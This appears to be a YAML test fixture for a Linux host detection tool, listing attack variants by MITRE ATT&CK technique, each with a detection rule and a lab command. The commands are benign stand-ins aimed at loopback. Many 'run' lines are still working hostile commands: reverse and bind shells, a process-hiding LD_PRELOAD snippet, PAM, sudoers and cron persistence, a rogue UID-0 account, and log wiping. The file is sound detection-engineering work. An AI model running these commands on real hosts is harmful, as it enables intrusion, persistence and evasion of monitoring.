---
# Attack variants by MITRE ATT&CK technique. lab/attacks.py describes the fields. The test test_host_detection_attacks.py imitates each
# variant on a disposable host, and docs/reference/host-detection-coverage.md summarizes them. Never run these scripts on another host.
# Every implant is a copy of sleep or does not exist, every library is empty, and the only peer is a silent socket on that host.
functions: |
  state=/var/lib/custodes/detection logs=/var/log/security config=/etc/custodes/detect.json loader=$(echo /lib*/ld-linux*.so.?)
  scan() { CUSTODES_CONFIG_COPY=$state/config.json custodes detect --run --json --config $config; }
  address() { hostname -i | grep -oE '[0-9]+(\.[0-9]+){3}'; }
  put() { mkdir -p "${f%/*}"; printf '%s\n' "$@" >> "$f"; }
  script() { put '#!/bin/sh' /opt/implant; chmod +x "$f"; }
  copy() { install -D -m "${2:-755}" /usr/bin/sleep "${1:-$f}"; }
  library() { install -D /opt/lab/empty.so "${1:-$f}"; }
  as() { setpriv --reuid="$1" --regid="$(id -g "$1")" --clear-groups "${@:2}"; }
  started() { until [ "$(readlink /proc/$!/exe)" = "$1" ]; do kill -0 $!; sleep 0.01; done; }
  start() { copy "$1"; "$1" 900 & started "$1"; }
  idle() { install -D /usr/bin/perl "$1"; "$1" -e 'sleep 900' -- "${@:2}" & }
  memfd() { as "$2" python3 -c "import os; fd = os.memfd_create('$1'); os.write(fd, open('/bin/sleep', 'rb').read()); os.execve(fd, ['x', '900'], {})" & }
  hold() { python3 -ISc "from socket import *; import time; s = $1; time.sleep(900)" & }
  # A copy of timeout simulates the server.
  server() { install -D /usr/bin/timeout "$1"; as www-data "$1" 900 "${@:2}" & }
techniques:
  T1059.004 Unix Shell:
    - variant: "`bash -i` on `/dev/tcp`"
      rule: process.reverse_shell
      run: bash -i >& /dev/tcp/127.0.0.1/9001 0>&1 &
    - variant: "`sh -i` on `/dev/udp`"
      rule: process.reverse_shell
      run: sh -i >& /dev/udp/127.0.0.1/9001 0>&1 &
    - variant: A shell that reads commands from a socket on another descriptor
      rule: process.reverse_shell
      severity: high
      run: as ops bash -c 'exec 5<>/dev/tcp/127.0.0.1/9001; while read -r line <&5; do :; done' &
    - variant: A renamed copy of a shell on a socket
      rule: process.reverse_shell
      run: install -D /bin/dash /opt/app/worker; /opt/app/worker -i >& /dev/tcp/127.0.0.1/9001 0>&1 &
    - variant: A renamed copy of a shell in `/usr/lib` on a socket
      rule: process.reverse_shell
      run: install -D /bin/dash /usr/lib/app/worker; /usr/lib/app/worker -i >& /dev/tcp/127.0.0.1/9001 0>&1 &
    - variant: The BusyBox shell on an IPv6 socket
      rule: process.reverse_shell
      run: busybox sh -i >& /dev/tcp/::1/9001 0>&1 &
    - variant: A shell, a FIFO and `nc`
      rule: process.reverse_shell
      run: mkfifo /tmp/f; cat /tmp/f | sh -i 2>&1 | nc.traditional 127.0.0.1 9001 > /tmp/f &
    - variant: A shell, a FIFO and `openssl s_client`
      rule: process.reverse_shell
      run: mkfifo /tmp/s; sh -i < /tmp/s 2>&1 | openssl s_client -quiet -connect 127.0.0.1:9001 > /tmp/s &
    - variant: A shell between two `telnet` connections
      rule: process.reverse_shell
      run: sleep 900 | telnet 127.0.0.1 9001 | sh | telnet 127.0.0.1 9001 &
    - variant: "`nc -e`"
      rule: process.reverse_shell
      run: as www-data nc.traditional -e /bin/sh 127.0.0.1 9001 &
    - variant: A bind shell that waits in `nc -l -e`
      rule: process.reverse_shell
      run: nc.traditional -l -s 127.0.0.1 -p 9002 -e /bin/sh &
    - variant: "`ncat --exec`"
      rule: process.reverse_shell
      run: ncat --exec /bin/sh 127.0.0.1 9001 &
    - variant: "`socat exec` with a terminal"
      rule: process.reverse_shell
      run: socat tcp:127.0.0.1:9001 exec:/bin/sh,pty,stderr &
    - variant: A downloader with a socket as its input and output
      rule: process.reverse_shell
      run: curl -s telnet://127.0.0.1:9001 >& /dev/tcp/127.0.0.1/9001 0>&1 &
    - variant: A shell, a FIFO and `curl telnet://`
      rule: process.reverse_shell
      run: mkfifo /tmp/c; curl -sN telnet://127.0.0.1:9001 < /tmp/c | sh > /tmp/c &
    - variant: A shell that the dynamic loader starts on a socket
      rule: process.reverse_shell
      run: $loader /bin/bash -i >& /dev/tcp/127.0.0.1/9001 0>&1 &
    - variant: "`script` on a socket"
      rule: process.reverse_shell
      run: /usr/bin/script -qc /bin/sh /dev/null >& /dev/tcp/127.0.0.1/9001 0>&1 &
    - variant: A shell, two FIFOs and `nc`
      rule: process.reverse_shell
      run: mkfifo /opt/f /opt/g; sh -i < /opt/f &> /opt/g & busybox nc 127.0.0.1 9001 > /opt/f < /opt/g &
    - variant: A shell with arguments between two `cat` processes and `nc`
      rule: process.reverse_shell
      run: mkfifo /opt/p; cat /opt/p | sh -s x | cat | busybox nc 127.0.0.1 9001 > /opt/p &
    - variant: A shell between two `cat` processes on a socket
      rule: process.reverse_shell
      run: exec 3<> /dev/tcp/127.0.0.1/9001; cat <&3 | sh 3>&- | cat >&3 &
    - variant: A second reverse shell with the same command as the first
      rule: process.reverse_shell
      scan: second
      run: bash -i >& /dev/tcp/127.0.0.1/9001 0>&1 &
    - variant: A renamed copy of `socat` or `nc` in an ordinary place, which keeps the socket from the shell
      out_of_scope: It looks like any other program that has a connection and starts a shell, such as a CI agent.
    - variant: A command that ends between two scans and changes no scanned file
      out_of_scope: The scan runs every five minutes. Use auditd to record every command.
  T1059 Command and Scripting Interpreter:
    - variant: Python with a socket as its standard descriptors
      rule: process.reverse_shell
      run: python3 -ISi >& /dev/tcp/127.0.0.1/9001 0>&1 &
    - variant: Python code that connects a socket to `pty.spawn`
      rule: process.reverse_shell
      run: python3 -c 'import os,pty,socket;s=socket.create_connection(("127.0.0.1",9001));[os.dup2(s.fileno(),n) for n in (0,1,2)];pty.spawn("sh")' &
    - variant: Python code that passes data from a socket to `subprocess`
      rule: process.reverse_shell
      run: as ops python3 -c 'import socket,subprocess;s=socket.create_connection(("127.0.0.1",9001));subprocess.run(s.recv(99))' &
    - variant: The same code without a space after `-c`
      rule: process.reverse_shell
      run: python3 '-cimport socket,subprocess;s=socket.create_connection(("127.0.0.1",9001));subprocess.run(s.recv(99))' &
    - variant: Perl code that passes data from a socket to `system`
      rule: process.reverse_shell
      run: perl -MIO::Socket::INET -e '$c=IO::Socket::INET->new("127.0.0.1:9001");system $_ while <$c>' &
    - variant: gawk code with `/inet/tcp`
      rule: process.reverse_shell
      run: gawk 'BEGIN{s="/inet/tcp/0/127.0.0.1/9001";while((s|&getline c)>0)system(c)}' &
    - variant: A script in `/dev/shm`
      rule: process.temporary_script
      run: echo 'sleep 900' > /dev/shm/a.pl; perl /dev/shm/a.pl &
    - variant: A hidden script in `/tmp`, started with a relative path
      rule: process.temporary_script
      run: mkdir /tmp/.x; cd /tmp/.x; echo 'sleep 900; exit' > run; sh ./run &
    - variant: A script in `/dev/shm` with a space in its name, after an option with a value
      rule: process.temporary_script
      run: echo 'sleep 900; exit' > '/dev/shm/a b'; bash -o posix '/dev/shm/a b' &
    - variant: A script in `/tmp` during its first hour
      rule: process.temporary_script
      severity: low
      run: echo 'sleep 900; exit' > /tmp/setup.sh; bash /tmp/setup.sh &
    - variant: An implant in a script file in an ordinary place, or in code that the interpreter reads from a pipe
      out_of_scope: It looks like any other application. The scan has no malware signatures.
  T1505.003 Web Shell:
    - variant: A shell as a child of nginx (simulated server)
      rule: process.server_shell
      run: server /usr/sbin/nginx sh -c 'sleep 900; exit'
    - variant: A shell with an absolute command as a child of PHP-FPM (simulated server)
      rule: process.server_shell
      run: server /usr/sbin/php-fpm8.2 sh -c '/usr/bin/sleep 900; exit'
    - variant: A downloader as a child of Apache (simulated server)
      rule: process.server_shell
      run: server /usr/sbin/apache2 curl -s http://127.0.0.1:9001/
    - variant: A shell as a child of PostgreSQL (simulated server)
      rule: process.server_shell
      run: server /usr/lib/postgresql/15/bin/postgres bash -c 'sleep 900; exit'
    - variant: A script whose path only starts like that of a packaged CGI program (simulated server)
      rule: process.server_shell
      run: echo 'sleep 900; exit' > /opt/x.sh; server /usr/sbin/lighttpd sh /usr/../opt/x.sh
    - variant: A shell as a child of a Python server
      rule: process.server_shell
      run: hold "create_server(('127.0.0.1', 8000)); import os; os.system('sleep 900; exit')"
    - variant: A shell of a Node.js or Java server without a TCP port
      out_of_scope: It looks like a build job.
    - variant: A web shell file that runs no command during the scan
      out_of_scope: Each deployment changes the web root, and the scan has no malware signatures.
  T1496 Resource Hijacking:
    - variant: A miner's name and no other sign
      rule: process.miner_name
      severity: low
      run: start /opt/games/t-rex
    - variant: A miner's name in a temporary directory
      rule: process.miner_name
      severity: critical
      run: start /tmp/kdevtmpfsi
    - variant: A miner's name and a connection to a pool port
      rule: process.miner_name
      severity: critical
      run: copy /opt/m/xmrig; /opt/m/xmrig 900 3<> "/dev/tcp/$(address)/3333" &
    - variant: A renamed miner with a stratum URL
      rule: process.miner_arguments
      run: idle /opt/m/backup -o stratum+tcp://pool.invalid:443
    - variant: A renamed miner with a miner's options
      rule: process.miner_arguments
      run: idle /opt/m/indexer --donate-level 1 --algo rx/0
    - variant: A miner under an interpreter
      rule: process.miner_arguments
      run: perl -e 'sleep 900' -- -o stratum+tcp://first.invalid:3333 &
    - variant: A second miner under the same interpreter
      rule: process.miner_arguments
      scan: second
      run: perl -e 'sleep 900' -- -o stratum+tcp://second.invalid:3333 &
    - variant: A renamed miner with a connection to a pool port in a private network
      rule: process.pool_connection
      severity: medium
      run: copy /opt/m/sync; /opt/m/sync 900 3<> "/dev/tcp/$(address)/14444" &
    - variant: A renamed miner in an ordinary place, with a configuration file and a pool on port 443
      out_of_scope: The scan sees only addresses and ports. Alert on CPU usage, and filter outgoing traffic.
  T1036.005 Match Legitimate Name or Location:
    - {variant: A program in `/tmp`, rule: process.temporary_executable, run: start /tmp/sshd}
    - {variant: A program in `/var/tmp`, rule: process.temporary_executable, run: start /var/tmp/cron}
    - {variant: A program in `/dev`, rule: process.temporary_executable, run: mount -o remount -o exec /dev; start /dev/udevd}
    - {variant: A program in `/run`, rule: process.temporary_executable, run: start /run/app/agent}
    - {variant: A program in a web root, rule: process.temporary_executable, run: start /var/www/html/uploads/php}
    - {variant: A program in `/var/spool`, rule: process.temporary_executable, run: start /var/spool/lpd/lpd}
    - {variant: A program in `/var/log`, rule: process.temporary_executable, run: start /var/log/apt/rotate}
    - {variant: A program in `lost+found`, rule: process.temporary_executable, run: start /home/lost+found/fsck}
    - variant: A program in any other world-writable directory
      rule: process.temporary_executable
      run: mkdir -m 1777 /opt/drop; start /opt/drop/agent
    - variant: A program in the data directory of a service
      rule: process.unusual_executable
      run: install -d -o www-data /var/lib/app; start /var/lib/app/agent
    - variant: A program in `/tmp`, started through the dynamic loader
      rule: process.temporary_executable
      run: copy /tmp/loaded 644; ld.so /tmp/loaded 900 &
    - variant: A program in `/tmp` that imitates the path of a Go build
      rule: process.temporary_executable
      run: start /tmp/go-build123/b001/exe/main
    - variant: A program in `/tmp` that imitates the path of an AppImage
      rule: process.temporary_executable
      run: start /tmp/.mount_abc123/AppRun
    - variant: A program in `/tmp`, in a user's control group that is named like a container
      rule: process.temporary_executable
      run: |
        copy /tmp/contained
        systemd-run --quiet --scope -p Delegate=yes --unit=delegated bash -ec '
          own=$(find /sys/fs/cgroup -type d -name delegated.scope); chown -R ops $own
          exec setpriv --reuid=ops bash -ec "for one in $(echo $own); do
            mkdir \$one/docker-$(printf %064d 7).scope; echo \$\$ > \$one/docker-$(printf %064d 7).scope/cgroup.procs; done; exec /tmp/contained 900"' &
        started /tmp/contained
    - {variant: A new program in `/usr/bin` that no package owns, rule: file.unpackaged, subject: /usr/bin/systemd-helper, run: copy}
    - {variant: A new program in `/usr/sbin` with an old timestamp, rule: file.unpackaged, subject: /usr/sbin/netd, run: copy; touch -r /bin/ls $f}
  T1564.001 Hidden Files and Directories:
    - {variant: A program in a hidden directory of a home, rule: process.unusual_executable, run: start /home/ops/.config/.sys/agent}
    - {variant: A program in a hidden directory in `/usr`, rule: process.unusual_executable, run: start /usr/share/.../agent}
    - variant: A program in `/tmp` that the dynamic loader starts by a relative path
      rule: process.temporary_executable
      run: copy /tmp/loaded; cd /tmp; $loader ./loaded 900 &
    - variant: A program that a user mounts over a system path in their own namespace
      out_of_scope: Every rootless container and sandbox does this. The other process rules still apply.
    - variant: A program in the directory of a developer's tool, such as `~/.cargo`
      out_of_scope: Developers install programs there every day. The other process rules still apply.
  T1036.004 Masquerade Task or Service:
    - {variant: The title of a kernel worker, rule: process.kernel_thread_imitation, run: "(exec -a '[kworker/0:2]' sleep 900) &"}
    - {variant: An invented name in brackets, rule: process.kernel_thread_imitation, run: "(exec -a '[nvme_flushd]' sleep 900) &"}
    - {variant: An executable with the name of a kernel thread, rule: process.kernel_thread_imitation, run: start /opt/k/kswapd0}
  T1620 Reflective Code Loading:
    - {variant: A program that runs from a memfd, rule: process.memfd_executable, run: memfd x root}
    - {variant: A user's memfd with the name of the copy of runc, rule: process.memfd_executable, run: "memfd runc_cloned:/proc/self/exe ops"}
    - {variant: Root's memfd with the name of the copy of crun, rule: process.memfd_executable, run: "memfd crun_cloned:/proc/self/exe root"}
  T1055 Process Injection:
    - variant: Code that is injected into a running process
      out_of_scope: The scan does not read the code in the memory of processes.
  T1070.004 File Deletion:
    - {variant: A program that deletes its executable, rule: process.deleted_executable, run: start /opt/d/agent; rm /opt/d/agent}
    - variant: A deleted program whose path now has another file
      rule: process.deleted_executable
      run: start /opt/d/swapped; rm /opt/d/swapped; cp /bin/true /opt/d/swapped
  T1564.013 Bind Mounts:
    - variant: A mount over a process's directory in `/proc`
      rule: process.hidden
      subject: " on /proc/"
      run: mkdir /opt/empty; sleep 900 & mount --bind /opt/empty /proc/$!
  T1014 Rootkit:
    - variant: A preloaded library that removes a process from the listing of `/proc`
      rule: process.hidden
      subject: /opt/h/unlisted
      scan: sweep
      run: |
        start $f
        echo 'void *dlsym(void *, char *); int strcmp(char *, char *);
          char *readdir64(void *d) { char *(*next)(void *) = dlsym((void *) -1, "readdir64"), *e;
            while ((e = next(d)) && !strcmp(e + 19, "'$!'")); return e; }' | tcc -shared -nostdlib -o /opt/h/hide.so -
        echo /opt/h/hide.so >> /etc/ld.so.preload
    - variant: A kernel rootkit that falsifies `/proc` and the file system
      out_of_scope: The scan gets all its data from the kernel. Use Secure Boot and kernel lockdown.
  T1574.006 Dynamic Linker Hijacking:
    - {variant: "`LD_PRELOAD` with a library in `/tmp`", rule: process.library_hijack, run: library /tmp/a.so; LD_PRELOAD=/tmp/a.so sleep 900 &}
    - variant: "`LD_PRELOAD` with the name of a library in `/usr/lib` that no package owns"
      rule: process.library_hijack
      run: library /usr/lib/libsys.so; LD_PRELOAD=libsys.so sleep 900 &
    - {variant: "`LD_AUDIT`", rule: process.library_hijack, run: library /opt/l/audit.so; LD_AUDIT=/opt/l/audit.so sleep 900 &}
    - {variant: "`LD_LIBRARY_PATH` with a temporary directory", rule: process.library_hijack, run: "LD_LIBRARY_PATH=/usr/lib:/dev/shm/l sleep 900 &"}
    - variant: "`LD_LIBRARY_PATH` with the working directory, which is temporary"
      rule: process.library_hijack
      run: cd /var/tmp; LD_LIBRARY_PATH=. sleep 900 &
    - variant: "`LD_PRELOAD` with the name of a packaged library, which `LD_LIBRARY_PATH` redirects"
      rule: process.library_hijack
      run: library /opt/m/libz.so.1; LD_LIBRARY_PATH=/opt/m LD_PRELOAD=libz.so.1 sleep 900 &
    - variant: "`LD_PRELOAD` with a path through `/proc/self`"
      rule: process.library_hijack
      run: z=$(echo /usr/lib/*/libz.so.1); library /opt/q$z; cd /opt/q; LD_PRELOAD=/usr/../proc/self/cwd$z sleep 900 &
    - variant: "`LD_PRELOAD` with thousands of entries"
      rule: process.library_hijack
      run: LD_PRELOAD=$(seq -s ' ' 9000) sleep 900 2> /dev/null &
    - {variant: "`ld.so --preload`", rule: process.library_hijack, run: library /opt/l/p.so; $loader --preload /opt/l/p.so /bin/sleep 900 &}
    - {variant: "`/etc/ld.so.preload`", rule: persistence.ld_preload, subject: /etc/ld.so.preload, scan: second, run: put /opt/lab/empty.so}
    - {variant: A directory in `ld.so.conf.d`, rule: persistence.library, subject: /etc/ld.so.conf.d/00-x.conf, run: put /var/tmp/lib}
  T1556 Modify Authentication Process:
    - variant: An unknown service in `nsswitch.conf`
      rule: persistence.library
      subject: /etc/nsswitch.conf
      run: sed -i '/^passwd:/s/$/ implant/' $f
    - {variant: An NSS library that no package owns, rule: file.unpackaged, subject: /libnss_implant.so.2, run: library "$(echo /usr/lib/*-linux-gnu)$f"}
    - {variant: "`pam_permit` in a PAM stack", rule: persistence.pam, subject: /etc/pam.d/su, run: sed -i '1i auth sufficient pam_permit.so' $f}
    - {variant: "`pam_exec` in a PAM stack", rule: persistence.pam, subject: /etc/pam.d/common-auth, run: put 'auth optional pam_exec.so /opt/implant'}
    - {variant: A PAM module that no package owns, rule: file.unpackaged, subject: /security/pam_x.so, run: library "$(echo /usr/lib/*-linux-gnu)$f"}
    - {variant: A modified PAM module, rule: file.modified, subject: /security/pam_unix.so, run: echo >> "$(echo /usr/lib/*-linux-gnu)$f"}
  T1554 Compromise Host Software Binary:
    - {variant: A replaced program in `/usr/bin`, rule: file.modified, subject: /usr/bin/who, run: copy}
    - variant: A modified program with its original size and timestamp
      rule: file.modified
      subject: /usr/sbin/chroot
      run: cp -p $f /opt/original; printf X | dd of=$f bs=1 seek=9 conv=notrunc; touch -r /opt/original $f
    - {variant: A modified file of a package in any other place, rule: file.modified, subject: /usr/lib/python3.11/this.py, scan: sweep, run: put pass}
    - {variant: A link that takes the place of `sudo` in `PATH`, rule: file.unpackaged, subject: /usr/local/bin/sudo, run: ln -s /opt/implant $f}
    - variant: A modified program together with a forged package database
      out_of_scope: Root can rewrite the checksums. Compare the files with the repository from another host.
  T1136.001 Local Account:
    - {variant: A new user, rule: account.added, subject: support, run: useradd support}
    - {variant: A second account with user ID 0, rule: persistence.uid0, subject: toor, run: "echo toor:x:0:0::/root:/bin/sh >> /etc/passwd"}
  T1098 Account Manipulation:
    - {variant: A password for root, rule: account.changed, subject: root, run: usermod -p '$6$salt$invalid' root}
    - {variant: A shell for a system account, rule: account.changed, subject: games, run: usermod -s /bin/bash games}
    - {variant: A password for a system account, rule: account.changed, subject: backup, run: usermod -p '$6$salt$invalid' backup}
    - {variant: An empty password, rule: account.changed, subject: guest, prepare: useradd guest, run: passwd -d guest}
    - {variant: A shell that is only named `nologin`, rule: account.changed, subject: proxy, run: usermod -s /opt/nologin proxy}
    - variant: A malformed line in `/etc/shadow` that hides a new password
      rule: account.changed
      subject: irc
      scan: second
      run: sed -i -e 's/^irc:[^:]*/irc:invalid/; 1i irc:*' /etc/shadow
    - {variant: A world-writable `/etc/gshadow`, rule: account.changed, subject: /etc/gshadow has, scan: second, run: chmod 666 /etc/gshadow}
  T1098.007 Additional Local or Domain Groups:
    - {variant: A new member of `sudo`, rule: account.group, subject: sudo, run: usermod -aG sudo www-data}
    - {variant: A new member of `docker`, rule: account.group, subject: docker, prepare: groupadd docker, run: usermod -aG docker ops}
    - {variant: A new member of `lxd`, rule: account.group, subject: lxd, prepare: groupadd lxd, run: usermod -aG lxd ops}
    - {variant: A new group `wheel` with a member, rule: account.group, subject: wheel, run: groupadd -U ops wheel}
    - {variant: "`disk` as the primary group", rule: account.group, subject: disk, run: usermod -g disk news}
    - {variant: A member in `/etc/gshadow` only, rule: account.group, subject: ops in sudo, scan: sweep, run: "sed -i '/^sudo:/s/$/,ops/' /etc/gshadow"}
  T1098.004 SSH Authorized Keys:
    - {variant: A key for root, rule: persistence.authorized_keys, subject: /root/.ssh/authorized_keys, run: put 'ssh-ed25519 AAAA x'}
    - {variant: A key for a service, rule: persistence.authorized_keys, subject: /var/www/.ssh/authorized_keys2, run: put 'ssh-ed25519 AAAA x'}
    - {variant: A key for a domain user, rule: persistence.authorized_keys, subject: /home/example.com/eve/.ssh/authorized_keys, run: put 'ssh-ed25519 AAAA x'}
    - variant: A setting of sshd after a comment that ends with a backslash
      rule: persistence.authorized_keys
      subject: /etc/ssh/sshd_config.d/comment.conf
      run: put '# Comment \' 'PermitRootLogin yes'
    - variant: "`AuthorizedKeysCommand` in a file that sshd includes from another directory"
      rule: persistence.authorized_keys
      subject: /opt/ssh/site.conf
      prepare: put '# Empty.'; sed -i '1i Include /opt/ssh/*.conf' /etc/ssh/sshd_config
      run: put 'AuthorizedKeysCommand /opt/implant'
    - variant: "`TrustedUserCAKeys` in `/usr/etc/ssh`"
      rule: persistence.authorized_keys
      subject: /usr/etc/ssh/sshd_config.d/x.conf
      run: put 'TrustedUserCAKeys /opt/ca.pub'
  T1078 Valid Accounts:
    - variant: A login with a stolen password or key
      out_of_scope: The login changes nothing on the host. Analyze the authentication logs in the log store.
  T1548.003 Sudo and Sudo Caching:
    - {variant: A rule in `sudoers.d`, rule: persistence.sudoers, subject: /etc/sudoers.d/x, run: put 'games ALL=(ALL) ALL'}
    - variant: A rule in a directory that an included file includes
      rule: persistence.sudoers
      subject: /opt/sudo/rules/x
      prepare: mkdir -p /opt/sudo/rules; echo '@include /opt/sudo/site' >> /etc/sudoers; echo '#includedir /opt/sudo/rules' > /opt/sudo/site
      run: put 'games ALL=(ALL) ALL'
  T1548.001 Setuid and Setgid:
    - {variant: The setuid bit on a packaged program, rule: persistence.setuid, subject: /usr/bin/tac, run: chmod u+s $f}
    - {variant: A setuid file deep below `/tmp`, rule: persistence.setuid, subject: /tmp/a/b/c/d/e/x, run: copy $f 4755}
    - {variant: A setuid file in `/dev`, rule: persistence.setuid, subject: /dev/.u/x, run: copy $f 4755}
    - {variant: A setgid file in a web root, rule: persistence.setuid, subject: /var/www/html/img/x, run: copy $f 2755}
    - {variant: A setuid file in a hidden directory of a home, rule: persistence.setuid, subject: /home/ops/.cache/a/x, scan: sweep, run: copy $f 4755}
    - {variant: A setuid file in any other place, rule: persistence.setuid, subject: /usr/share/misc/a/x, scan: sweep, run: copy $f 4755}
    - {variant: A capability on a packaged program, rule: persistence.setuid, subject: /usr/bin/nl, run: setcap cap_setuid+ep $f}
    - {variant: A file with a capability in `/var/tmp`, rule: persistence.setuid, subject: /var/tmp/c/x, run: copy; setcap cap_setuid+ep $f}
  T1053.003 Cron:
    - {variant: A file in `cron.d`, rule: schedule.cron, subject: /etc/cron.d/x, run: put '@reboot root /opt/implant'}
    - {variant: A user's crontab, rule: schedule.cron, subject: /var/spool/cron/crontabs/ops, run: echo '@reboot /opt/implant' | crontab -u ops -}
    - {variant: A line in a packaged cron script, rule: schedule.cron, subject: /etc/cron.daily/dpkg, run: put /opt/implant}
    - variant: A job after 5 MiB of comments
      rule: schedule.cron
      subject: /etc/cron.d/long
      prepare: yes '# Padding padding padding padding' | head -n 160000 > $f; put '#reboot root /opt/implant'
      run: sed -i '$s/#/@/' $f
    - {variant: incron, rule: schedule.cron, subject: /etc/incron.d/x, run: put '/etc IN_MODIFY /opt/implant'}
    - {variant: fcron, rule: schedule.cron, subject: /var/spool/fcron/root.orig, run: put '@ 5 /opt/implant'}
    - {variant: "`/etc/crontabs`", rule: schedule.cron, subject: /etc/crontabs/root, run: put '@reboot /opt/implant'}
  T1053.002 At:
    - {variant: An `at` job, rule: schedule.at, subject: /var/spool/cron/atjobs/a0000101, run: script}
  T1053.006 Systemd Timers:
    - {variant: A system timer, rule: schedule.timer, subject: /etc/systemd/system/x.timer, run: "put [Timer] OnCalendar=daily"}
    - {variant: A user's timer, rule: schedule.timer, subject: /home/ops/.config/systemd/user/x.timer, run: "put [Timer] OnCalendar=daily"}
  T1543.002 Systemd Service:
    - {variant: A service, rule: persistence.unit, subject: /usr/lib/systemd/system/y.service, run: "put [Service] ExecStart=/opt/implant"}
    - {variant: A drop-in, rule: persistence.unit, subject: /etc/systemd/system/ssh.service.d/x.conf, run: "put [Service] ExecStartPre=/opt/implant"}
    - {variant: A system generator, rule: persistence.hook, subject: /usr/lib/systemd/system-generators/x, run: script}
    - {variant: A user generator, rule: persistence.hook, subject: /etc/systemd/user-generators/x, run: script}
    - {variant: An environment generator, rule: persistence.hook, subject: /run/systemd/system-environment-generators/x, run: script}
    - variant: "`system.conf.d`"
      rule: persistence.hook
      subject: /etc/systemd/system.conf.d/x.conf
      run: put [Manager] DefaultEnvironment=LD_PRELOAD=/opt/lab/empty.so
    - {variant: "`environment.d`", rule: persistence.hook, subject: /etc/environment.d/x.conf, run: put LD_PRELOAD=/opt/lab/empty.so}
  T1037.004 RC Scripts:
    - {variant: "`rc.local`", rule: persistence.unit, subject: /etc/rc.local, run: script}
  T1546.004 Unix Shell Configuration Modification:
    - {variant: A script in `profile.d`, rule: persistence.profile, subject: /etc/profile.d/x.sh, run: put /opt/implant}
    - {variant: A line in a user's `.bashrc`, rule: persistence.profile, subject: /home/ops/.bashrc, run: put /opt/implant}
    - {variant: A line in the `.bashrc` for new users, rule: persistence.profile, subject: /etc/skel/.bashrc, run: put /opt/implant}
  T1546.017 Udev Rules:
    - {variant: A rule with `RUN`, rule: persistence.hook, subject: /etc/udev/rules.d/99-x.rules, run: "put 'ACTION==\"add\", RUN+=\"/opt/implant\"'"}
  T1546.016 Installer Packages:
    - {variant: An apt hook, rule: persistence.hook, subject: /etc/apt/apt.conf.d/99x, run: "put 'APT::Update::Pre-Invoke {\"/opt/implant\";};'"}
    - {variant: An APT hook with quotes in its name, rule: persistence.hook, subject: /etc/apt/apt.conf.d/98x, run: 'put ''DPkg::Pre-In""voke {"true";};'''}
    - {variant: A dpkg hook, rule: persistence.hook, subject: /etc/dpkg/dpkg.cfg.d/x, run: put post-invoke=/opt/implant}
    - {variant: A dnf action, rule: persistence.hook, subject: /etc/dnf/plugins/post-transaction-actions.d/x.action, run: "put '*:in:/opt/implant'"}
    - variant: A malicious package that root installs
      out_of_scope: The files match the package database, so the scan reports only `package.changed`. Restrict the repositories.
  T1546 Event Triggered Execution:
    - variant: A polkit rule
      rule: persistence.hook
      subject: /etc/polkit-1/rules.d/00-x.rules
      run: put 'polkit.addRule(function() { return polkit.Result.YES; });'
    - variant: A D-Bus service
      rule: persistence.hook
      subject: /usr/share/dbus-1/system-services/org.x.service
      run: put '[D-BUS Service]' Name=org.x Exec=/opt/implant User=root
    - {variant: A NetworkManager dispatcher script, rule: persistence.hook, subject: /etc/NetworkManager/dispatcher.d/x, run: script}
    - {variant: A logrotate script, rule: persistence.hook, subject: /etc/logrotate.d/x, run: "put '/var/log/x {' postrotate /opt/implant endscript '}'"}
    - {variant: A `.pth` file, rule: persistence.hook, subject: /usr/lib/python3/dist-packages/x.pth, run: put 'import os'}
    - {variant: A `usercustomize` package, rule: persistence.hook, subject: /usr/lib/python3/dist-packages/usercustomize/__init__.py, run: put pass}
    - variant: A Python hook in `__pycache__`, a home directory or a virtual environment
      out_of_scope: These change in ordinary use.
  T1547.013 XDG Autostart Entries:
    - {variant: A system entry, rule: persistence.hook, subject: /etc/xdg/autostart/x.desktop, run: "put '[Desktop Entry]' Exec=/opt/implant"}
    - {variant: A user's entry, rule: persistence.hook, subject: /home/ops/.config/autostart/x.desktop, run: "put '[Desktop Entry]' Exec=/opt/implant"}
  T1547.006 Kernel Modules and Extensions:
    - {variant: A module in `modules-load.d`, rule: persistence.kernel_module, subject: /etc/modules-load.d/x.conf, run: put implant}
    - {variant: A command in `modprobe.d`, rule: persistence.kernel_module, subject: /etc/modprobe.d/x.conf, run: put 'install x /opt/implant'}
    - variant: A module that is loaded with `insmod` and is not configured
      out_of_scope: Hosts load modules on demand, and a rootkit hides its module. Enforce module signatures.
  T1571 Non-Standard Port:
    - {variant: A TCP listener, rule: listener.unexpected, run: "hold \"create_server(('', 31337))\""}
    - {variant: A UDP listener on IPv6, rule: listener.unexpected, run: "hold \"socket(AF_INET6, SOCK_DGRAM); s.bind(('::', 5353))\""}
    - {variant: A listener on the port of a well-known program, rule: listener.unexpected, run: "hold \"create_server(('', 9100))\""}
    - variant: A listener with the path and the port of a well-known program, but without its package
      rule: listener.unexpected
      run: install /usr/bin/nc.traditional /usr/bin/memcached; /usr/bin/memcached -l -p 11211 &
    - {variant: A listener on loopback, rule: listener.unexpected_loopback, run: "hold \"create_server(('127.0.0.1', 1080))\""}
  T1205.002 Socket Filters:
    - {variant: A packet socket, rule: listener.packet_socket, run: "hold 'socket(AF_PACKET, SOCK_RAW, htons(3))'"}
    - {variant: A raw ICMP socket, rule: listener.packet_socket, run: "hold 'socket(AF_INET, SOCK_RAW, IPPROTO_ICMP)'"}
    - variant: An eBPF program without a process or a socket
      out_of_scope: Listing eBPF programs needs `CAP_SYS_ADMIN`, which the scan does not have.
  T1070.002 Clear Linux or Mac System Logs:
    - {variant: A truncated `wtmp`, rule: log.tampered, subject: /var/log/wtmp, prepare: head -c 3840 /dev/zero >> $f, run: ": > $f"}
    - {variant: A deleted `btmp`, rule: log.tampered, subject: /var/log/btmp, prepare: head -c 3840 /dev/zero >> $f, run: rm $f}
    - {variant: An `auth.log` that is replaced by a filtered copy, rule: log.tampered, subject: /var/log/auth.log, prepare: seq 99 > $f, run: sed -i /7/d $f}
    - {variant: An edit of `syslog` that keeps its size, rule: log.tampered, subject: /var/log/syslog, prepare: seq 999 > $f, run: sed -i 7s/7/8/ $f}
    - {variant: A link from `secure` to `/dev/null`, rule: log.tampered, subject: /var/log/secure, prepare: seq 99 > $f, run: ln -sf /dev/null $f}
    - {variant: A truncated `audit.log`, rule: log.tampered, subject: /var/log/audit/audit.log, prepare: put one two, run: ": > $f"}
    - {variant: A deleted journal, rule: log.tampered, subject: /var/log/journal, prepare: journalctl --flush, run: rm $f/*/*.journal}
    - {variant: A truncated `alerts.log`, rule: log.tampered, subject: /var/log/security/alerts.log, scan: own, run: ": > $f"}
  T1070.003 Clear Command History:
